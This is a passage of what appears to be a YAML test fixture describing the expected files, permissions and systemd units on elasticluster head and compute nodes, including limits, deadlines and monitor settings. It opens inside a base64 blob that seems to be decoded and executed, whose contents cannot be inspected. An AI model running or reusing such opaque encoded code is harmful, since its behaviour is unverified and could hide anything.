PpdzGkpdhQOApPtEYvwbCPSnHRrBux09qgpZNa5Ci8E0TujIduMeotjED/jOSDowoBeliCkTyrx+IkaH8zkHGoxo+aSiQQP9lu9rrWiHrHqZ+5Od5h765iuSmqcoWqu2B4Z8lQOdVylWa5Ha48u5snxrloLv5QUNQFABcC8QmqY5JqlVCeL4iQmTUp8f6Jmm/YcFsMKHWscYx/I6ysKZ02qAXsg1SN/l50B0gjwdPmhr4efPVHbsNL5yrSGZ9ambjsKGPbSP8DxeUohZCVck9Zzl6SpZ26EBF2OXthRinzBQ7pu+lU37StpLHD3mPQaORhqZaR5cf7lzmwb/GQkKC4RzMC2oEEJf7eL7T/gWj7rp3/FN01K277TAH3wc4kkYLEoEpan2Suqx7wqBxjqp8xo0Dnpf+lZiDPY8EkZhx72UrfvtqAsFTfw3w7+9bU/XUUUtLaFH1QHKwHmineDJM0pZ9+Br1axfHbSaUiVPTokXB/jgovK16B1eaMT/7bKsBz3BP1vSavW8293nQnWMop6OLmjcNTie4+M3ww0euxul784TgGPr0DAlMf5DX3jyJCG3b0Nh2unTRg3xbO+iB0HRtlxV4UKD8iyo+VwpwMq98NSUSJ98PAzXV4uk8ElVRvkVB634reoCQ6vciCmlcJLg+u/f6EzV2C0G8fGcKp54KVdbOmerbwQa86Fa3Z8rYrA7f/INu1Pe0r0CtJGV9pxCFPvnGz41SKGhokLW+pgU5QsREj3eAepvXmIrBavHcngKVqKfdh3I7ipUUMnMpErVjYBFK+heyVCgQ7xQDFWuP3jw+nCCP84fqWjVH9ApcEzH8Fk90tP6RL+n9s0Eh+f9J6MvCE13ZYj3dFKFNx02+4KZS84BYesNikv+Q4T6zxJ6+A7dyWuQBT72X+d4py+et67UTSXq7v/qbiOxxUBd/j8YfPG/sDVDxQ==')), {})
    /var/lib/elasticluster-limits/stop-first: &id016
      mode: '644'
      text: |
        slurmctld.service
    /var/units:
      mode: '755'
    /var/units/active:
      mode: '755'
    /var/units/active/elasticluster-autoscaler.service:
      mode: '644'
      text: |
        7017
    /var/units/active/elasticluster-bucket-monitor.service: &id017
      mode: '644'
      text: ''
    /var/units/active/elasticluster-bucket@results.service: &id018
      mode: '644'
      text: ''
    /var/units/active/elasticluster-limits-monitor.service: &id019
      mode: '644'
      text: ''
    /var/units/active/elasticluster-limits.timer: &id020
      mode: '644'
      text: ''
    /var/units/enabled:
      mode: '755'
    /var/units/enabled/elasticluster-autoscaler.service:
      mode: '644'
      text: ''
    /var/units/enabled/elasticluster-bucket@results.service: &id021
      mode: '644'
      text: ''
    /var/units/enabled/elasticluster-limits-monitor.service: &id022
      mode: '644'
      text: ''
    /var/units/enabled/elasticluster-limits.timer: &id023
      mode: '644'
      text: ''
    /var/units/enabled/elasticluster-metadata.service:
      mode: '644'
      text: ''
  compute001:
    /etc/elasticluster:
      mode: '755'
    /etc/elasticluster/storage:
      mode: '755'
    /etc/elasticluster/storage/buckets:
      mode: '700'
    /etc/elasticluster/storage/buckets/results:
      mode: '755'
    /etc/elasticluster/storage/buckets/results/bucket.json: *id001
    /etc/elasticluster/storage/buckets/results/rclone.conf: *id002
    /etc/group: *id003
    /etc/hostname:
      mode: '644'
      text: |
        compute001
    /etc/os-release: *id004
    /etc/passwd:
      mode: '644'
      text: |
        admin:x:0:0::/home/admin:/bin/sh
    /etc/systemd:
      mode: '755'
    /etc/systemd/system:
      mode: '755'
    /etc/systemd/system/elasticluster-limits-monitor.service: *id005
    /etc/systemd/system/elasticluster-limits.service: *id006
    /etc/systemd/system/elasticluster-limits.timer: *id007
    /home/admin:
      mode: '755'
    /lib/systemd/system-shutdown:
      mode: '755'
    /lib/systemd/system-shutdown/elasticluster-limits: *id008
    /run/elasticluster-limits:
      mode: '755'
    /run/elasticluster-limits/current: *id009
    /run/elasticluster-limits/lock: *id010
    /run/systemd:
      mode: '755'
    /run/systemd/system:
      mode: '755'
    /usr/local/libexec/elasticluster-storage:
      mode: '755'
    /usr/local/libexec/elasticluster-storage/buckets: *id011
    /var/lib:
      mode: '755'
    /var/lib/elasticluster-limits:
      mode: '755'
    /var/lib/elasticluster-limits/awake-until:
      mode: '644'
      text: |
        1767227460
    /var/lib/elasticluster-limits/check.sh: *id012
    /var/lib/elasticluster-limits/cluster: *id013
    /var/lib/elasticluster-limits/deadlines:
      mode: '644'
      text: |
        serial 1767225660000 60.0
        1767261640 budget
        1767312000 lifetime
    /var/lib/elasticluster-limits/delays:
      mode: '644'
      text: |
        15 900
    /var/lib/elasticluster-limits/kill-jobs: *id014
    /var/lib/elasticluster-limits/monitor.json:
      mode: '644'
      text: |
        {"cluster": "d3397257-aab8-4fdb-a83c-3db0b7a602ae", "coordinator": "127.10.0.1", "port": 288, "idle": 7200.0, "job_processes": ["slurmstepd: ["], "probes": []}
    /var/lib/elasticluster-limits/monitor.py: *id015
    /var/lib/elasticluster-limits/stop-first: *id016
    /var/units:
      mode: '755'
    /var/units/active:
      mode: '755'
    /var/units/active/elasticluster-bucket-monitor.service: *id017
    /var/units/active/elasticluster-bucket@results.service: *id018
    /var/units/active/elasticluster-limits-monitor.service: *id019
    /var/units/active/elasticluster-limits.timer: *id020
    /var/units/enabled:
      mode: '755'
    /var/units/enabled/elasticluster-bucket@results.service: *id021
    /var/units/enabled/elasticluster-limits-monitor.service: *id022
    /var/units/enabled/elasticluster-limits.timer: *id023
